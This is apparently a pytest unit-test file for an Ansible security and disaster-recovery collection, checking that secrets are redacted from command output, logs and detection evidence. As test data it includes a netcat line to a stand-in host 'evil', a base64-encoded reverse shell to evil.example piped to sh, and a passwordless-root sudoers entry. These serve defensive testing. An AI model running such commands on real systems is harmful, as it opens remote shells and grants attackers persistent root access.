# Copyright: (c) 2026, the custodes.security_dr authors
# GNU General Public License v3.0+ (see LICENSE or https://www.gnu.org/licenses/gpl-3.0.txt)
# SPDX-License-Identifier: GPL-3.0-or-later
"""Test the secrets in the output of commands and in the evidence of host detection."""

from __future__ import annotations

import socket
from pathlib import Path
from types import SimpleNamespace

import pytest
import yaml
from ansible.errors import AnsibleConnectionFailure
from ansible_collections.custodes.security_dr.plugins.module_utils.base.errors import DrillError, VaultConfigError
from ansible_collections.custodes.security_dr.plugins.module_utils.base.hiding.redaction import find_inline_secrets
from ansible_collections.custodes.security_dr.plugins.module_utils.drill.history.signature import SshSigner
from ansible_collections.custodes.security_dr.plugins.module_utils.logs.host.install import mask_values
from ansible_collections.custodes.security_dr.plugins.module_utils.monitoring.alertmanager.config import (
    describe_exposed_urls,
)
from ansible_collections.custodes.security_dr.plugins.module_utils.proc.commands import format_command
from ansible_collections.custodes.security_dr.plugins.module_utils.vault.proof.escrow_migration import EscrowNode
from ansible_collections.custodes.security_dr.plugins.module_utils.vault_api.connection import Connection
from ansible_collections.custodes.security_dr.plugins.module_utils.vault_api.failures import describe_proxy
from ansible_collections.custodes.security_dr.plugins.module_utils.vault_api.server_log import hide_in_server_error
from ansible_collections.custodes.security_dr.plugins.plugin_utils.inputs.secrets import hide_secrets
from unit.detection.excerpts import extract_lines
from unit.door.controller import build_task, run_task

SHARE = "SesameXyZAbCdEfGhIjKlMnOpQrStUvWxYz012345678"
TOKEN = "s.SesameabEFGHijkl12345678"
BEGIN = "-----BEGIN PRIVATE KEY-----"


@pytest.mark.parametrize(
    "line", ["+ tool Sesame", "++ X=Sesame", f"Unseal Key 1: {SHARE}", f"using {TOKEN}", "ran mysql -pSesame"]
)
def test_output_keeps_the_error_but_not_the_secret(line: str) -> None:
    for hide in (hide_secrets, hide_in_server_error):
        shown = hide(f"{line}\nconnection refused")
        assert "Sesame" not in shown
        assert shown.endswith("connection refused")


@pytest.mark.parametrize(
    "command",
    [
        f"bao login {TOKEN}",
        "restic --password 'a Sesame b'",
        "env PGPASSWORD='a,Sesame' pg_dump",
        "curl https://u:p@Sesame@host/",
        "curl -H 'Authorization: GenieKey Sesame'",
        "curl --oauth2-bearer Sesame https://host/",
        "aws configure set aws_secret_access_key Sesame",
        "env https_proxy=bob:Sesame@proxy:3128 curl https://host/",
        "curl https://host/bot123456789:AAHSesame1x1dq-TcvCH1vGW_JxfSeofSAs/sendMessage",
        f"cat <<E\n{BEGIN}\n{'Sesame' * 10}\nSesame\n-----END PRIVATE KEY-----",
    ],
)
def test_evidence_has_no_part_of_a_secret(command: str) -> None:
    assert "Sesame" not in str(extract_lines("schedule.cron", command))
    assert "Sesame" not in format_command(b"sh\0-c\0" + command.encode())


@pytest.mark.parametrize("text", ["nc evil 1 # PRIVATE KEY-----", f": {BEGIN} ; nc evil 1", f"# {BEGIN}\nnc evil 1"])
def test_marker_of_a_private_key_does_not_erase_evidence(text: str) -> None:
    assert "nc evil 1" in str(extract_lines("schedule.cron", text))
    assert "nc evil 1" in format_command(text.encode())


def test_names_are_accepted_and_tokens_are_refused() -> None:
    names = {"auth": ["Cisco_v3", "snmpv3_authpriv_switches", "cisco.v3"], "key": ["queue:jobs"]}
    assert find_inline_secrets({"params": names, "file": "backup-s.2026-12-26T05-00-00Z-nightly"}) == []
    assert find_inline_secrets({"secret_key_credential": SHARE, "unit": TOKEN}) == ["secret_key_credential", "unit"]


def test_diff_of_an_environment_file_shows_only_names() -> None:
    assert "Sesame" not in mask_values("#A=Sesame\n# was Sesame\nA='a\nSesame='\nB=a\\\nSesame=\n")


def test_errors_about_addresses_have_no_credentials() -> None:
    assert "Sesame" not in describe_proxy("http://vault", {"http": "http://u:Sesame\n@proxy"}, False)
    for address in ("vault/?token=Sesame", "vault:8200/?token=Sesame"):
        with pytest.raises(VaultConfigError) as refusal:
            Connection(address)
        assert "Sesame" not in str(refusal.value)


@pytest.mark.parametrize(
    ("kind", "version", "warns"),
    [
        ("heartbeat", "0.25.0", True),
        ("webhook", "0.27.0", True),
        ("webhook", "0.28.0", False),
        ("slack", "0.25.0", False),
    ],
)
def test_warns_if_alertmanager_publishes_a_url(kind: str, version: str, warns: bool) -> None:
    receivers = {"outside": {"type": kind, "url_secret": "ping"}}
    assert bool(describe_exposed_urls(receivers, lambda: f"amtool, version {version} (branch: HEAD)")) == warns


def test_private_file_exists_before_it_gets_its_content() -> None:
    tasks = yaml.safe_load((Path(__file__).parents[2] / "roles/vault_snapshot/tasks/python.yml").read_text())
    copies = [task.get("ansible.builtin.copy", {}) for task in tasks]
    first, _second = (copy for copy in copies if "requirements.lock" in copy.get("dest", ""))
    assert (first["content"], first["force"], first["mode"]) == ("", False, "0600")


@pytest.mark.parametrize(
    "output",
    [
        f"+ KEY={BEGIN}\n{'Sesame' * 10}\n-----END PRIVATE KEY-----",
        '+ curl host\n{"status":"ok"}+ login admin Sesame',
        "+ printf ok\nok+ login admin Sesame",
        "50%\r+ login Sesame",
        "+check.sh:6: login Sesame",
        "+check.sh:5: printf ok\nok+check.sh:6: login Sesame",
        "+6:login Sesame",
        "Retrying after connection broken by 'NewConnectionError('refused')': /Sesame/simple/hvac/",
        "Max retries exceeded with url: /Sesame/simple/hvac/ (Caused by SSLError)",
        '{"SecretAccessKey":"Sesame","clientSecret":"Sesame"}',
        '\x1b[34;1m"password"\x1b[0m\x1b[1;39m: \x1b[0;32m"Sesame"\x1b[0m',
        f"invalid key {SHARE}.",
        "Key          Value\n---          -----\nsecret_id    Sesame\npassword     a Sesame",
        "AWS_SECRET_ACCESS_KEY=/SesamexUtnFEMI/K7MDENGbPxRfiCYEXAMPLEKE",
        "cannot get https://host/Sesame1x1dq-TcvCH1vGW_JxfSeofSAs0K9-aBcDeF1/file",
        f"a\\n{TOKEN} x%3Dhvs.{SHARE}",
    ],
)
def test_format_of_the_output_does_not_reveal_a_secret(output: str) -> None:
    shown = hide_secrets(f"{output}\nconnection refused")
    assert "Sesame" not in shown
    assert shown.endswith("connection refused")


def test_plus_signs_stay_in_output_without_a_trace() -> None:
    output = "g++ cannot add 1 + 2 at 05:00+00:00\n+---+---+"
    assert hide_secrets(output) == output


@pytest.mark.parametrize(
    "command", ["mysql -pSesame", r"curl https\://u\:Sesame@host/", f"bao login {TOKEN}", r"check --password\=Sesame"]
)
def test_sudoers_evidence_has_the_program_but_not_the_secret(command: str) -> None:
    (line,) = extract_lines("persistence.sudoers", f"nagios ALL=(root) NOPASSWD: /bin/{command}")
    assert "Sesame" not in line
    assert line.startswith(f"nagios ALL=(root) NOPASSWD: /bin/{command.split(maxsplit=1)[0]} ")


def test_sudoers_evidence_keeps_the_privileges() -> None:
    lines = ["eve ALL=(ALL:ALL) NOPASSWD:ALL", "Cmnd_Alias PASSWORDS = ALL", r"eve ALL=PASSWD : /bin/chown a\:b /x"]
    assert extract_lines("persistence.sudoers", "\n".join(lines)) == lines


@pytest.mark.parametrize("arguments", ["restic --password Sesame", "sshpass -p Sesame ssh", "curl -u bob:Sesame"])
def test_evidence_hides_a_secret_among_quoted_arguments(arguments: str) -> None:
    quoted = " ".join(f'"{word}"' for word in arguments.split())
    assert extract_lines("persistence.unit", f"ExecStart={quoted}") == [f"ExecStart={quoted}".replace("Sesame", "***")]


@pytest.mark.parametrize(
    "command",
    [
        "echo Sesame | sudo -S true",
        "echo Sesame | chpasswd",
        "lftp -u backup,Sesame host",
        "zip -P Sesame a.zip a",
        "snmpwalk -v2c -c Sesame host",
        "sqlplus -S scott/Sesame",
    ],
)
def test_evidence_hides_the_password_of_a_cron_job(command):
    assert extract_lines("schedule.cron", f"@daily root {command}") == [
        f"@daily root {command}".replace("Sesame", "***")
    ]


def test_key_in_place_of_its_path_is_not_repeated() -> None:
    key = f"{BEGIN}\nSesame"
    with pytest.raises(VaultConfigError) as connection_error:
        Connection("https://vault:8200", client_cert=(__file__, key))
    with pytest.raises(DrillError) as signer_error:
        SshSigner(key, run=lambda *_: (1, "", key)).sign("digest")
    assert "Sesame" not in f"{connection_error.value} {signer_error.value}"


def test_log_of_an_ephemeral_node_has_no_password(tmp_path: Path) -> None:
    node = EscrowNode(tmp_path, "vault", {}, 1, "", SimpleNamespace(create_socket=socket.socket, home="/"))
    node._log.write_text("[ERROR] cannot connect: vault:Sesame@tcp(db:3306)/")
    assert "Sesame" not in node.log_tail()


@pytest.mark.parametrize("content", ["Sesame==\n", 'export A="a\nSesame="\n', 'A="a\nSesame=" \n'])
def test_base64_is_not_shown_as_the_name_of_a_variable(content: str) -> None:
    assert "Sesame" not in mask_values(content)


@pytest.mark.parametrize("rule", ["schedule.cron", "persistence.sudoers"])
@pytest.mark.parametrize("command", ["redis-cli \\\n  -a Sesame", "restic --password \\\n  Sesame \\\n  tag=a"])
def test_evidence_hides_a_secret_on_a_continued_line(rule: str, command: str) -> None:
    (line,) = extract_lines(rule, command)
    assert "Sesame" not in line


@pytest.mark.parametrize("before", ["", "# comment \\\n", "A=b \\\n"])
def test_evidence_keeps_an_encoded_payload(before: str) -> None:
    command = "echo bmMgZXZpbC5leGFtcGxlIDQ0NDQgLWUgL2Jpbi9zaAo | base64 -d | sh"
    assert command in extract_lines("schedule.cron", before + command)


def test_base64_is_neither_a_path_nor_a_name() -> None:
    key = "/SesamexUtnFEMI/K7MDENG/bPxRfiCYEXAMPLEK"
    options = {"command": ["env", f"AWS_SECRET_ACCESS_KEY={key}"], "secret_key_credential": key}
    assert find_inline_secrets(options) == ["command", "secret_key_credential"]


@pytest.mark.parametrize(
    "argument",
    [
        "token=/run/secrets/VaultDR/ProdEU/Token1",
        "token=/Users/Alice/secrets/token",
        "https_proxy=bob:$PASSWORD@proxy",
        "https://wiki/Vault-Disaster-Recovery-Runbook-For-2026/vault_1.21.0_linux_amd64.zip",
    ],
)
def test_paths_and_variables_are_not_refused(argument: str) -> None:
    assert find_inline_secrets({"command": ["env", argument], "token_credential": "_pager.v2-a"}) == []


def test_status_255_over_ssh_does_not_reveal_the_output(monkeypatch: pytest.MonkeyPatch) -> None:
    def fail(_command: str) -> None:
        raise AnsibleConnectionFailure("Failed to connect to the host via ssh: + login Sesame\nrefused")

    task = build_task()
    monkeypatch.setattr(task, "_low_level_execute_command", fail)
    with pytest.raises(AnsibleConnectionFailure, match="refused") as error:
        run_task(task, "hosts.commands.run", command="sh stop.sh")
    assert "Sesame" not in str(error.value)


def test_download_of_an_archive_is_never_logged() -> None:
    (block,) = yaml.safe_load((Path(__file__).parents[2] / "roles/vault_server/tasks/unpack.yml").read_text())
    assert [task["no_log"] for task in block["block"] if task["name"].startswith("Download")] == [True, True]
